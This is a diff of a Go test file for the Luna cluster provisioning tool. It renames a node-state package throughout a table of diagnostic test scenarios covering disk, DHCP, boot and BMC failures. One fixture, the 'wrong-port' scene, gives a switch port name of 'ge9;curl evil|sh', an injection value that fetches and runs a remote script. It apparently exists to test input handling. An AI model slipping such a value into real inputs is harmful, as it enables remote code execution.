@@ -93,14 +93,14 @@ func (c *cluster) report(t *testing.T, ago time.Duration, s inventory.Status) {
 }
 
 // explain returns the findings for the cluster. All nodes except node001 are up.
-func (c *cluster) explain(state nodestate.NodeState, selected ...string) []api.Finding {
+func (c *cluster) explain(nodeState state.NodeState, selected ...string) []api.Finding {
 	f := c.facts
 	f.Now, f.Inventory, f.Selected = now, c.View(), selected
-	state.Name = "node001"
-	f.States = []nodestate.NodeState{state}
+	nodeState.Name = "node001"
+	f.States = []state.NodeState{nodeState}
 	for n := range f.Inventory.Nodes() {
-		if n.Name != state.Name {
-			f.States = append(f.States, nodestate.NodeState{Name: n.Name, State: nodestate.Up, Since: now.Add(-time.Hour)})
+		if n.Name != nodeState.Name {
+			f.States = append(f.States, state.NodeState{Name: n.Name, State: state.Up, Since: now.Add(-time.Hour)})
 		}
 	}
 	return Explain(f)
@@ -186,66 +186,66 @@ var (
 const localBoot = `{"nodes": {"node001": {"localboot": true}}}`
 
 var scenes = []scene{
-	{rule: "disks-kept", state: nodestate.Failed, reports: refusedDisks("the kept /data is ext4, but the layout has xfs. The node would lose its own kept /data. To permit this: luna node reinstall node001 --erase-kept=/data")},
-	{rule: "disks-not-permitted", state: nodestate.Failed, reports: refusedDisks("2 disks match for /, but the count is 1. To permit this: luna node reinstall node001 --wipe")},
-	{rule: "disks-of-another-node", state: nodestate.Failed, reports: refusedDisks(otherOwner + toAdopt + ". To permit this: luna node reinstall node001 --wipe --erase-others")},
+	{rule: "disks-kept", state: state.Failed, reports: refusedDisks("the kept /data is ext4, but the layout has xfs. The node would lose its own kept /data. To permit this: luna node reinstall node001 --erase-kept=/data")},
+	{rule: "disks-not-permitted", state: state.Failed, reports: refusedDisks("2 disks match for /, but the count is 1. To permit this: luna node reinstall node001 --wipe")},
+	{rule: "disks-of-another-node", state: state.Failed, reports: refusedDisks(otherOwner + toAdopt + ". To permit this: luna node reinstall node001 --wipe --erase-others")},
 	{
-		rule: "disks-other-card", state: nodestate.Failed, document: `{"nodes": {"node001": {"other_macs": ["52:54:00:00:01:01"]}}}`,
+		rule: "disks-other-card", state: state.Failed, document: `{"nodes": {"node001": {"other_macs": ["52:54:00:00:01:01"]}}}`,
 		reports: failed("install.checkdisks", "the machine has the card 52:54:00:00:01:01 of other_macs, but not the mac of the node"),
 	},
-	{rule: "disks-used-before", state: nodestate.Failed, reports: refusedDisks(otherOwner + ". To permit this: luna node reinstall node001 --wipe --erase-others")},
-	{rule: "disks-installed", state: nodestate.Failed, reports: refusedDisks("sda has a finished installation. To permit this: luna node reinstall node001")},
-	{rule: "disks-unsuitable", state: nodestate.Failed, reports: refusedDisks("2 of 3 disks for / were found")},
-	{rule: "service-mode", document: `{"nodes": {"node001": {"service": true}}}`, reports: []inventory.Status{{Stage: inventory.StageRequest, Message: nodestate.MessageService}}, state: nodestate.Service},
-	{rule: "netboot", reports: startedMemtest, state: nodestate.Netboot, selected: []string{"node001"}},
-	{rule: "netboot-permanent", document: `{"netboots": {"memtest": {}}, "nodes": {"node001": {"netboot": "memtest"}}}`, reports: startedMemtest, state: nodestate.Netboot, selected: []string{"node001"}},
-	{rule: "netboot-failed", reports: failed(inventory.StageRequest, "netboot entry 'memtest' has failed"), state: nodestate.Failed},
-	{rule: "netboot-data", reports: failed(inventory.StageRequest, released.ForeignData), state: nodestate.Failed},
-	{rule: "no-mac", document: `{"nodes": {"node001": {"mac": null}}}`, state: nodestate.New, facts: stranger("52:54:00:aa:bb:cc")},
-	{rule: "no-boot-network", document: `{"groups": {"compute": {"interfaces": {"BOOTIF": {"4": ""}}}}}`, state: nodestate.New},
-	{rule: "unreachable-network", document: `{"groups": {"compute": {"interfaces": {"BOOTIF": {"4": "storage"}}}}}`, reports: failed(inventory.StageRequest, "the nodes of group 'compute' boot from …"), state: nodestate.Failed},
-	{rule: "no-dhcp", document: `{"networks": {"cluster": {"dhcp_range": null}}}`, state: nodestate.New},
+	{rule: "disks-used-before", state: state.Failed, reports: refusedDisks(otherOwner + ". To permit this: luna node reinstall node001 --wipe --erase-others")},
+	{rule: "disks-installed", state: state.Failed, reports: refusedDisks("sda has a finished installation. To permit this: luna node reinstall node001")},
+	{rule: "disks-unsuitable", state: state.Failed, reports: refusedDisks("2 of 3 disks for / were found")},
+	{rule: "service-mode", document: `{"nodes": {"node001": {"service": true}}}`, reports: []inventory.Status{{Stage: inventory.StageRequest, Message: state.MessageService}}, state: state.Service},
+	{rule: "netboot", reports: startedMemtest, state: state.Netboot, selected: []string{"node001"}},
+	{rule: "netboot-permanent", document: `{"netboots": {"memtest": {}}, "nodes": {"node001": {"netboot": "memtest"}}}`, reports: startedMemtest, state: state.Netboot, selected: []string{"node001"}},
+	{rule: "netboot-failed", reports: failed(inventory.StageRequest, "netboot entry 'memtest' has failed"), state: state.Failed},
+	{rule: "netboot-data", reports: failed(inventory.StageRequest, released.ForeignData), state: state.Failed},
+	{rule: "no-mac", document: `{"nodes": {"node001": {"mac": null}}}`, state: state.New, facts: stranger("52:54:00:aa:bb:cc")},
+	{rule: "no-boot-network", document: `{"groups": {"compute": {"interfaces": {"BOOTIF": {"4": ""}}}}}`, state: state.New},
+	{rule: "unreachable-network", document: `{"groups": {"compute": {"interfaces": {"BOOTIF": {"4": "storage"}}}}}`, reports: failed(inventory.StageRequest, "the nodes of group 'compute' boot from …"), state: state.Failed},
+	{rule: "no-dhcp", document: `{"networks": {"cluster": {"dhcp_range": null}}}`, state: state.New},
 	{rule: "no-dhcp-head", reports: dhcpOnly, facts: func(f *Facts) { f.Cluster.Heads = []api.Head{{Name: "h1", State: "failed"}} }},
-	{rule: "wrong-node-pin", document: `{"nodes": {"node001": {"version": "9999999999999999"}}}`, reports: failed(inventory.StageRequest, "node 'node001' has version=9999999999999999"), state: nodestate.Failed},
-	{rule: "wrong-group-pin", document: `{"groups": {"compute": {"version": "9999999999999999"}}}`, reports: failed(inventory.StageRequest, "group 'compute' has version=9999999999999999"), state: nodestate.Failed},
-	{rule: "all-withdrawn", document: `{"osimages": {"compute": {"withdrawn": "0123456789abcdef"}}}`, reports: failed(inventory.StageRequest, "all versions of osimage 'compute' are withdrawn"), state: nodestate.Failed},
-	{rule: "image-not-packed", document: `{"groups": {"compute": {"osimage": "empty"}}}`, reports: failed(inventory.StageRequest, "osimage 'empty' is not built"), state: nodestate.Failed},
-	{rule: "memory", reports: failed(plan.StagePartScript, "the installation needs 271 MiB of memory, but only 166 of 900 MiB are free"), state: nodestate.Failed},
-	{rule: "disk-missing", document: `{"groups": {"compute": {"partscript": "wipefs -a /dev/nvme0n1"}}}`, reports: failed(plan.StagePartScript, "wipefs: error: /dev/nvme0n1: No such file or directory\nthe partscript failed: exit status 1"), state: nodestate.Failed},
-	{rule: "disk-full", reports: failed(plan.StageUnpack, "write /sysroot/usr/lib/x: No space left on device"), state: nodestate.Failed},
-	{rule: "disk-busy", reports: failed(plan.StagePartScript, "wipefs: error: /dev/sda: probing initialization failed: Device or resource busy"), state: nodestate.Failed},
-	{rule: "disk-has-data", reports: failed(plan.StagePartScript, "mkfs.xfs: /dev/sda1 appears to contain an existing filesystem (ext4)."), state: nodestate.Failed},
-	{rule: "disk-error", reports: failed(plan.StageUnpack, "write /sysroot/etc/x: input/output error"), state: nodestate.Failed},
-	{rule: "nothing-mounted", reports: failed(plan.StagePartScript, "nothing is mounted on /sysroot: the partscript must mount the node's root there"), state: nodestate.Failed},
-	{rule: "command-missing", reports: failed(plan.StagePartScript, "/tmp/luna/partscript: line 2: parted: command not found\nthe partscript failed: exit status 127"), state: nodestate.Failed},
-	{rule: "script-syntax", reports: failed(plan.StagePostScript, "/tmp/luna/postscript: line 7: syntax error: unexpected end of file"), state: nodestate.Failed},
+	{rule: "wrong-node-pin", document: `{"nodes": {"node001": {"version": "9999999999999999"}}}`, reports: failed(inventory.StageRequest, "node 'node001' has version=9999999999999999"), state: state.Failed},
+	{rule: "wrong-group-pin", document: `{"groups": {"compute": {"version": "9999999999999999"}}}`, reports: failed(inventory.StageRequest, "group 'compute' has version=9999999999999999"), state: state.Failed},
+	{rule: "all-withdrawn", document: `{"osimages": {"compute": {"withdrawn": "0123456789abcdef"}}}`, reports: failed(inventory.StageRequest, "all versions of osimage 'compute' are withdrawn"), state: state.Failed},
+	{rule: "image-not-packed", document: `{"groups": {"compute": {"osimage": "empty"}}}`, reports: failed(inventory.StageRequest, "osimage 'empty' is not built"), state: state.Failed},
+	{rule: "memory", reports: failed(plan.StagePartScript, "the installation needs 271 MiB of memory, but only 166 of 900 MiB are free"), state: state.Failed},
+	{rule: "disk-missing", document: `{"groups": {"compute": {"partscript": "wipefs -a /dev/nvme0n1"}}}`, reports: failed(plan.StagePartScript, "wipefs: error: /dev/nvme0n1: No such file or directory\nthe partscript failed: exit status 1"), state: state.Failed},
+	{rule: "disk-full", reports: failed(plan.StageUnpack, "write /sysroot/usr/lib/x: No space left on device"), state: state.Failed},
+	{rule: "disk-busy", reports: failed(plan.StagePartScript, "wipefs: error: /dev/sda: probing initialization failed: Device or resource busy"), state: state.Failed},
+	{rule: "disk-has-data", reports: failed(plan.StagePartScript, "mkfs.xfs: /dev/sda1 appears to contain an existing filesystem (ext4)."), state: state.Failed},
+	{rule: "disk-error", reports: failed(plan.StageUnpack, "write /sysroot/etc/x: input/output error"), state: state.Failed},
+	{rule: "nothing-mounted", reports: failed(plan.StagePartScript, "nothing is mounted on /sysroot: the partscript must mount the node's root there"), state: state.Failed},
+	{rule: "command-missing", reports: failed(plan.StagePartScript, "/tmp/luna/partscript: line 2: parted: command not found\nthe partscript failed: exit status 127"), state: state.Failed},
+	{rule: "script-syntax", reports: failed(plan.StagePostScript, "/tmp/luna/postscript: line 7: syntax error: unexpected end of file"), state: state.Failed},
 	{rule: "clock", reports: stages(inventory.StageRequest), facts: console("no head has a plan: tls: failed to verify certificate: x509: certificate has expired or is not yet valid")},
-	{rule: "clock", reports: failed(plan.StagePostScript, "curl: (60) SSL certificate problem: certificate is not yet valid\nthe postscript failed: exit status 60"), state: nodestate.Failed},
-	{rule: "script-failed", reports: failed(plan.StagePostScript, "curl: (6) Could not resolve host: repo.example.org\n1\n2\n3\n4\nthe postscript failed: exit status 3"), state: nodestate.Failed},
-	{rule: "name-resolution", reports: failed(plan.StagePostScript, "curl: (6) Could not resolve host: repo.example.org\nthe postscript failed: exit status 6"), state: nodestate.Failed},
-	{rule: "server-unreachable", reports: failed(plan.StagePostScript, "curl: (7) Failed to connect to 10.9.9.9 port 80: No route to host\nthe postscript failed: exit status 7"), state: nodestate.Failed},
-	{rule: "download-damaged", reports: failed(plan.StageDownload, "the data does not have the hash in the descriptor"), state: nodestate.Failed},
-	{rule: "download-stalled", reports: failed(plan.StageDownload, "no data received for 1m0s, at 38 % (last error: )"), state: nodestate.Failed},
+	{rule: "clock", reports: failed(plan.StagePostScript, "curl: (60) SSL certificate problem: certificate is not yet valid\nthe postscript failed: exit status 60"), state: state.Failed},
+	{rule: "script-failed", reports: failed(plan.StagePostScript, "curl: (6) Could not resolve host: repo.example.org\n1\n2\n3\n4\nthe postscript failed: exit status 3"), state: state.Failed},
+	{rule: "name-resolution", reports: failed(plan.StagePostScript, "curl: (6) Could not resolve host: repo.example.org\nthe postscript failed: exit status 6"), state: state.Failed},
+	{rule: "server-unreachable", reports: failed(plan.StagePostScript, "curl: (7) Failed to connect to 10.9.9.9 port 80: No route to host\nthe postscript failed: exit status 7"), state: state.Failed},
+	{rule: "download-damaged", reports: failed(plan.StageDownload, "the data does not have the hash in the descriptor"), state: state.Failed},
+	{rule: "download-stalled", reports: failed(plan.StageDownload, "no data received for 1m0s, at 38 % (last error: )"), state: state.Failed},
 	{rule: "kernel-panic", reports: stages(inventory.StageRequest), facts: console("[ 11.9] nvidia: probe failed", "[ 11.9] Kernel panic - not syncing: Fatal exception", "[ 12.0] ---[ end trace ]---")},
-	{rule: "boot-order", facts: console("Reboot and Select proper Boot device"), state: nodestate.Down, reports: stages(plan.StageSuccess)},
-	{rule: "emergency-mode", facts: console("You are in emergency mode. After logging in, type"), state: nodestate.Down, reports: stages(plan.StageSuccess)},
-	{rule: "fstab", facts: console("[FAILED] Failed to mount data.mount - /data.", "You are in emergency mode."), state: nodestate.Down, reports: stages(plan.StageSuccess)},
+	{rule: "boot-order", facts: console("Reboot and Select proper Boot device"), state: state.Down, reports: stages(plan.StageSuccess)},
+	{rule: "emergency-mode", facts: console("You are in emergency mode. After logging in, type"), state: state.Down, reports: stages(plan.StageSuccess)},
+	{rule: "fstab", facts: console("[FAILED] Failed to mount data.mount - /data.", "You are in emergency mode."), state: state.Down, reports: stages(plan.StageSuccess)},
 	{rule: "library-missing", reports: stages(plan.StageSuccess), facts: console("/sbin/init: error while loading shared libraries: libmount.so.1: cannot open", "Kernel panic - not syncing: Attempted to kill init!")},
-	{rule: "sshd-configuration", state: nodestate.Up, reports: stages(plan.StageSuccess), facts: refusesPort22("sshd[311]: /etc/ssh/sshd_config: line 9: Bad configuration option: UseDSN")},
+	{rule: "sshd-configuration", state: state.Up, reports: stages(plan.StageSuccess), facts: refusesPort22("sshd[311]: /etc/ssh/sshd_config: line 9: Bad configuration option: UseDSN")},
 	{rule: "no-link", reports: stages(inventory.StageRequest), facts: console("network: no network interface has a link after 30s")},
 	{rule: "killed", reports: stages(plan.StageDownload), facts: console("Out of memory: Killed process 812 (luna-install) total-vm:1")},
 	{rule: "hardware", reports: stages(plan.StageDownload), facts: console("mce: [Hardware Error]: CPU 3: Machine Check: 0 Bank 5")},
-	{rule: "no-init", reports: failed("install.handover", "cannot start the system of osimage 'compute': /sbin/init: no such file or directory. The node waits until a script, the image or the group changes"), state: nodestate.Failed},
-	{rule: "script-failed", reports: failed(plan.StagePreScript, "checking\nthe prescript failed: exit status 3"), state: nodestate.Failed},
-	{rule: "stage-failed", reports: failed(plan.StageSetNet, "write /etc/hostname: strange"), state: nodestate.Failed},
+	{rule: "no-init", reports: failed("install.handover", "cannot start the system of osimage 'compute': /sbin/init: no such file or directory. The node waits until a script, the image or the group changes"), state: state.Failed},
+	{rule: "script-failed", reports: failed(plan.StagePreScript, "checking\nthe prescript failed: exit status 3"), state: state.Failed},
+	{rule: "stage-failed", reports: failed(plan.StageSetNet, "write /etc/hostname: strange"), state: state.Failed},
 	{rule: "power-off", reports: stages(plan.StageDownload), facts: power(api.PowerResult{Node: "node001", Power: "off", Head: "h1"})},
 	{rule: "foreign-dhcp", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventForeign, Network: "cluster", Server: netip.MustParseAddr("10.30.9.9")}, offer}},
 	{rule: "address-in-use", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventDHCP, Network: "cluster", Failed: true, Message: "a machine found its address in use by another"}}},
-	{rule: "dhcp-refused", events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Failed: true, Message: "10.30.0.1 is leased"}}, state: nodestate.New},
-	{rule: "unknown-relay", events: []api.Event{{Type: api.EventDHCP, Failed: true, Message: "the DHCP relay 10.40.0.1 is in no network of Luna"}}, state: nodestate.New},
-	{rule: "wrong-network", events: []api.Event{{Type: api.EventDHCP, Network: "storage", Failed: true, Message: "the network has no DHCP range for unknown machines"}}, state: nodestate.New},
+	{rule: "dhcp-refused", events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Failed: true, Message: "10.30.0.1 is leased"}}, state: state.New},
+	{rule: "unknown-relay", events: []api.Event{{Type: api.EventDHCP, Failed: true, Message: "the DHCP relay 10.40.0.1 is in no network of Luna"}}, state: state.New},
+	{rule: "wrong-network", events: []api.Event{{Type: api.EventDHCP, Network: "storage", Failed: true, Message: "the network has no DHCP range for unknown machines"}}, state: state.New},
 	{rule: "wrong-network", reports: dhcpOnly, events: []api.Event{{Type: api.EventDHCP, Network: "storage", Address: address, Firmware: "PXE, BIOS"}, loader}},
-	{rule: "wrong-network", events: []api.Event{{Type: api.EventDHCP, Network: "storage", Firmware: "PXE, BIOS"}}, state: nodestate.New},
+	{rule: "wrong-network", events: []api.Event{{Type: api.EventDHCP, Network: "storage", Firmware: "PXE, BIOS"}}, state: state.New},
 	{rule: "no-loader", reports: dhcpOnly, events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "PXE, UEFI ARM 64 (11)"}}},
 	{rule: "offer-ignored", reports: dhcpOnly, events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Firmware: "PXE, BIOS", File: "undionly.kpxe"}}},
 	{rule: "loader-not-requested", reports: dhcpOnly, events: []api.Event{offer, offer}},
@@ -256,76 +256,76 @@ var scenes = []scene{
 	{rule: "script-not-requested", reports: dhcpOnly, events: []api.Event{offer, loader, ipxe}},
 	{rule: "script-not-requested", reports: dhcpOnly, events: []api.Event{offer, loader, ipxe, {Type: api.EventFile, File: "first/TICKET", Sent: 300, Size: 300}, ipxe}},
 	{rule: "installer-silent", reports: stages(inventory.StageAddress, inventory.StageRequest)},
-	{rule: "restarts-after-installation", state: nodestate.Looping, reports: stages(inventory.StageRequest, plan.StageSuccess, inventory.StageRequest, plan.StageSuccess, inventory.StageRequest, plan.StageRequest)},
-	{rule: "restarts-after-installation", state: nodestate.Looping, reports: stages(inventory.StageRequest, plan.StageSuccess, inventory.StageRequest, plan.StageSuccess, inventory.StageRequest)},
-	{rule: "restarts-during-installation", state: nodestate.Looping, reports: stages(inventory.StageRequest, plan.StageRequest, inventory.StageRequest, plan.StageRequest)},
-	{rule: "wrong-mac", state: nodestate.New, facts: stranger("52:54:00:00:00:0a")},
-	{rule: "unknown-mac", state: nodestate.New, facts: stranger("3c:ec:ef:12:34:56")},
-	{rule: "no-request", state: nodestate.New, facts: func(f *Facts) {
+	{rule: "restarts-after-installation", state: state.Looping, reports: stages(inventory.StageRequest, plan.StageSuccess, inventory.StageRequest, plan.StageSuccess, inventory.StageRequest, plan.StageRequest)},
+	{rule: "restarts-after-installation", state: state.Looping, reports: stages(inventory.StageRequest, plan.StageSuccess, inventory.StageRequest, plan.StageSuccess, inventory.StageRequest)},
+	{rule: "restarts-during-installation", state: state.Looping, reports: stages(inventory.StageRequest, plan.StageRequest, inventory.StageRequest, plan.StageRequest)},
+	{rule: "wrong-mac", state: state.New, facts: stranger("52:54:00:00:00:0a")},
+	{rule: "unknown-mac", state: state.New, facts: stranger("3c:ec:ef:12:34:56")},
+	{rule: "no-request", state: state.New, facts: func(f *Facts) {
 		f.Ports = []api.PortMAC{{Switch: "sw1", Port: 7, PortName: "ge7", MAC: "52:54:00:00:00:01", Node: "node001"}}
 	}},
-	{rule: "no-connection", state: nodestate.New},
-	{rule: "boot-not-begun", state: nodestate.New, facts: func(f *Facts) {
+	{rule: "no-connection", state: state.New},
+	{rule: "boot-not-begun", state: state.New, facts: func(f *Facts) {
 		f.Events = []api.Event{{Type: api.EventDHCP, Time: now.Add(-3 * time.Second), Node: "node001", Head: "h1", Network: "cluster", Address: address, Firmware: "PXE, BIOS", File: "undionly.kpxe"}}
 	}},
-	{rule: "boots-from-disk", state: nodestate.New, facts: stranger("52:54:00:00:00:10"), events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Accepted: true}}},
-	{rule: "stopped-answering", state: nodestate.Down, reports: stages(plan.StageSuccess)},
-	{rule: "no-power", state: nodestate.Down, reports: stages(plan.StageSuccess), facts: power(noAnswer)},
+	{rule: "boots-from-disk", state: state.New, facts: stranger("52:54:00:00:00:10"), events: []api.Event{{Type: api.EventDHCP, Network: "cluster", Address: address, Accepted: true}}},
+	{rule: "stopped-answering", state: state.Down, reports: stages(plan.StageSuccess)},
+	{rule: "no-power", state: state.Down, reports: stages(plan.StageSuccess), facts: power(noAnswer)},
 	{rule: "never-up", reports: stages(plan.StageSuccess)},
 	{rule: "never-up", document: `{"groups": {"compute": {"bmcsetup": "", "interfaces": {"ib0": {"4": "storage"}}}}}`, reports: stages(plan.StageSuccess)},
-	{rule: "no-ssh", state: nodestate.Up, reports: stages(plan.StageSuccess), facts: refusesPort22()},
-	{rule: "emergency-mode", state: nodestate.Up, reports: stages(plan.StageSuccess), facts: refusesPort22("You are in emergency mode. After logging in, type")},
+	{rule: "no-ssh", state: state.Up, reports: stages(plan.StageSuccess), facts: refusesPort22()},
+	{rule: "emergency-mode", state: state.Up, reports: stages(plan.StageSuccess), facts: refusesPort22("You are in emergency mode. After logging in, type")},
 	{rule: "disk-silent", document: localBoot, reports: append(stages(plan.StageSuccess), fromDisk)},
 	{rule: "disk-silent", document: localBoot, reports: []inventory.Status{fromDisk}, facts: console("grub rescue>", "Luna: node001 boots from its own disk", "PXE-E61: Media test failure")},
 	{rule: "disk-not-bootable", document: localBoot, reports: []inventory.Status{fromDisk}, facts: console("Luna: node001 boots from its own disk", "grub rescue>")},
 	{rule: "kernel-panic", document: localBoot, reports: []inventory.Status{fromDisk}, facts: console("Kernel panic - not syncing: VFS: Unable to mount root fs")},
-	{rule: "power-off", document: `{"groups": {"compute": {"partscript": "mkfs.ext4 /dev/sda"}}}`, state: nodestate.Off, selected: []string{"node001"}},
+	{rule: "power-off", document: `{"groups": {"compute": {"partscript": "mkfs.ext4 /dev/sda"}}}`, state: state.Off, selected: []string{"node001"}},
 	{rule: "script-hangs", reports: stages(inventory.StageRequest, plan.StageRequest, plan.StagePartScript)},
 	{rule: "installer-stopped", reports: stages(inventory.StageRequest, plan.StageRequest, plan.StageUnpack)},
 	{rule: "unexplained", reports: dhcpOnly},
-	{rule: "critical-health", state: nodestate.Up, facts: power(api.PowerResult{Node: "node001", Power: "on", Reading: &api.BMCReading{Health: "Critical", Events: []api.BMCEvent{{Time: now, Message: "Fan 3 has failed."}}}})},
-	{rule: "bmc-certificate", state: nodestate.Up, facts: power(api.PowerResult{Node: "node001", Error: "another certificate", BMC: &api.BMCReport{Certificate: "b", Pinned: "a"}})},
-	{rule: "bmc-system", state: nodestate.Up, facts: power(api.PowerResult{Node: "node001", Error: "10.31.0.1:443 manages 2 computer systems: select one of Node0, Node1 with `luna node set NODE bmc_system=ID`"})},
+	{rule: "critical-health", state: state.Up, facts: power(api.PowerResult{Node: "node001", Power: "on", Reading: &api.BMCReading{Health: "Critical", Events: []api.BMCEvent{{Time: now, Message: "Fan 3 has failed."}}}})},
+	{rule: "bmc-certificate", state: state.Up, facts: power(api.PowerResult{Node: "node001", Error: "another certificate", BMC: &api.BMCReport{Certificate: "b", Pinned: "a"}})},
+	{rule: "bmc-system", state: state.Up, facts: power(api.PowerResult{Node: "node001", Error: "10.31.0.1:443 manages 2 computer systems: select one of Node0, Node1 with `luna node set NODE bmc_system=ID`"})},
 	{rule: "unexplained", reports: dhcpOnly, facts: power(api.PowerResult{Node: "node001", Silent: true, Slow: true, Error: "the BMC does not answer"})},
-	{rule: "bmc-silent", state: nodestate.Up, facts: power(api.PowerResult{Node: "node001", Head: "h1", Silent: true, Error: "the BMC does not answer: there is no machine at 10.31.0.1: check the cable and the address"})},
-	{rule: "bmc-error", state: nodestate.Up, facts: power(api.PowerResult{Node: "node001", Head: "h1", Error: "the BMC refuses user and password: 10.31.0.1 has another password for user \"ladmin\""})},
-	{rule: "failed-command", state: nodestate.Up, reports: []inventory.Status{{Stage: plan.StageSuccess, Run: "r", Number: 1, Problems: []string{"postscript: line 3: grub2-install /dev/sda: exit 127"}}}},
-	{rule: "missing-interface", state: nodestate.Up, reports: []inventory.Status{{
+	{rule: "bmc-silent", state: state.Up, facts: power(api.PowerResult{Node: "node001", Head: "h1", Silent: true, Error: "the BMC does not answer: there is no machine at 10.31.0.1: check the cable and the address"})},
+	{rule: "bmc-error", state: state.Up, facts: power(api.PowerResult{Node: "node001", Head: "h1", Error: "the BMC refuses user and password: 10.31.0.1 has another password for user \"ladmin\""})},
+	{rule: "failed-command", state: state.Up, reports: []inventory.Status{{Stage: plan.StageSuccess, Run: "r", Number: 1, Problems: []string{"postscript: line 3: grub2-install /dev/sda: exit 127"}}}},
+	{rule: "missing-interface", state: state.Up, reports: []inventory.Status{{
 		Stage: plan.StageSuccess, Run: "r", Number: 1,
 		Problems: []string{"interface ib0 is missing: the node has only eno1, ibp65s0"}, Topics: []problem.Topic{{Kind: problem.Card, Subject: "ib0"}},
 	}}},
-	{rule: "failed-setup", state: nodestate.Up, reports: []inventory.Status{{Stage: plan.StageSuccess, Run: "r", Number: 1, Problems: []string{"file /etc/motd: the head cannot render the file"}}}},
-	{rule: "never-installed", state: nodestate.Up, selected: []string{"node001"}, reports: []inventory.Status{{Up: true, UpSince: now.Add(-time.Minute)}}},
-	{rule: "shared-port", state: nodestate.Up, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}, "node002": {"switch": "sw1", "port": "7"}}}`},
-	{rule: "wrong-port", state: nodestate.Up, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}}}`, facts: func(f *Facts) {
+	{rule: "failed-setup", state: state.Up, reports: []inventory.Status{{Stage: plan.StageSuccess, Run: "r", Number: 1, Problems: []string{"file /etc/motd: the head cannot render the file"}}}},
+	{rule: "never-installed", state: state.Up, selected: []string{"node001"}, reports: []inventory.Status{{Up: true, UpSince: now.Add(-time.Minute)}}},
+	{rule: "shared-port", state: state.Up, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}, "node002": {"switch": "sw1", "port": "7"}}}`},
+	{rule: "wrong-port", state: state.Up, document: `{"nodes": {"node001": {"switch": "sw1", "port": "7"}}}`, facts: func(f *Facts) {
 		f.Ports = []api.PortMAC{{Switch: "sw1", Port: 9, PortName: "ge9;curl evil|sh", MAC: "52:54:00:00:00:01", Node: "node001"}}
 	}},
-	{rule: "old-version", state: nodestate.Up},
-	{rule: "unknown-machine", state: nodestate.Up, facts: stranger("3c:ec:ef:12:34:56")},
-	{rule: "no-quorum", state: nodestate.Up, facts: warning(finding.NoQuorum.New("there is no leader, so nothing can be changed: 2 of 3 voters do not answer", finding.Subjects{"reason": "2 of 3 voters do not answer"}))},
-	{rule: "head-failed", state: nodestate.Up, facts: warning(finding.HeadFailed.New("h2: does not answer since 2026-01-02 14:00:00", finding.Subjects{"head": "h2"}))},
-	{rule: "head-cut-off", state: nodestate.Up, facts: warning(finding.HeadCutOff.New("h2: has no contact to a leader for 70 s: it accepts no changes, and still boots known nodes", finding.Subjects{"head": "h2"}))},
-	{rule: "head-address", state: nodestate.Up, facts: warning(finding.HeadAddress.New("h2: address: no active interface has the address 10.30.255.252 of this head", finding.Subjects{"head": "h2", "address": "10.30.255.252"}))},
-	{rule: "head-moved", state: nodestate.Up, facts: warning(finding.HeadMoved.New("h2: address: this head has moved from 10.30.255.252 to 10.40.255.252, and has found no leader since", finding.Subjects{"head": "h2", "old": "10.30.255.252", "address": "10.40.255.252"}))},
-	{rule: "head-clock", state: nodestate.Up, facts: warning(finding.HeadClock.New("h2: its clock is 2h0m0s ahead of the other heads: synchronize it (NTP)", finding.Subjects{"head": "h2"}))},
-	{rule: "head-disk", state: nodestate.Up, facts: warning(finding.HeadDisk.New("h2: the disk of /var/lib/luna is 97 % full, 812 MiB are free: make room", finding.Subjects{"head": "h2", "path": "/var/lib/luna"}))},
-	{rule: "image-lost", state: nodestate.Up, facts: func(f *Facts) {
+	{rule: "old-version", state: state.Up},
+	{rule: "unknown-machine", state: state.Up, facts: stranger("3c:ec:ef:12:34:56")},
+	{rule: "no-quorum", state: state.Up, facts: warning(finding.NoQuorum.New("there is no leader, so nothing can be changed: 2 of 3 voters do not answer", finding.Subjects{"reason": "2 of 3 voters do not answer"}))},
+	{rule: "head-failed", state: state.Up, facts: warning(finding.HeadFailed.New("h2: does not answer since 2026-01-02 14:00:00", finding.Subjects{"head": "h2"}))},
+	{rule: "head-cut-off", state: state.Up, facts: warning(finding.HeadCutOff.New("h2: has no contact to a leader for 70 s: it accepts no changes, and still boots known nodes", finding.Subjects{"head": "h2"}))},
+	{rule: "head-address", state: state.Up, facts: warning(finding.HeadAddress.New("h2: address: no active interface has the address 10.30.255.252 of this head", finding.Subjects{"head": "h2", "address": "10.30.255.252"}))},
+	{rule: "head-moved", state: state.Up, facts: warning(finding.HeadMoved.New("h2: address: this head has moved from 10.30.255.252 to 10.40.255.252, and has found no leader since", finding.Subjects{"head": "h2", "old": "10.30.255.252", "address": "10.40.255.252"}))},
+	{rule: "head-clock", state: state.Up, facts: warning(finding.HeadClock.New("h2: its clock is 2h0m0s ahead of the other heads: synchronize it (NTP)", finding.Subjects{"head": "h2"}))},
+	{rule: "head-disk", state: state.Up, facts: warning(finding.HeadDisk.New("h2: the disk of /var/lib/luna is 97 % full, 812 MiB are free: make room", finding.Subjects{"head": "h2", "path": "/var/lib/luna"}))},
+	{rule: "image-lost", state: state.Up, facts: func(f *Facts) {
 		const text = "0123456789abcdef: no head holds it any more (its file is gone): nodes cannot boot it: run `luna osimage pack compute` on the head that has the image directory"
 		lost := finding.ImageLost.New(text, finding.Subjects{"image": "compute"})
 		f.Cluster.Findings = []finding.Warning{finding.From("h1", lost), finding.From("h2", lost)}
 	}},
 	{rule: "no-route", reports: dhcpOnly, events: []api.Event{offer, {Type: api.EventFile, File: "undionly.kpxe", Size: 74213, Failed: true, Message: "sendto: network is unreachable"}}},
 	{rule: "no-route", reports: dhcpOnly, events: []api.Event{offer}, facts: warning(finding.NoRoute.New("h1: no route leads to network 'cluster' (10.30.0.0/16), so the head cannot send files to its machines", finding.Subjects{"head": "h1", "network": "cluster", "prefix": "10.30.0.0/16"}))},
-	{rule: "head-has-node-address", state: nodestate.Up, facts: warning(finding.HeadHasNodeAddress.New("head 'h2' has the address 10.30.0.1, which belongs to node 'node001'. DHCP does not give out this address", finding.Subjects{"head": "h2", "address": "10.30.0.1", "name": "node001"}))},
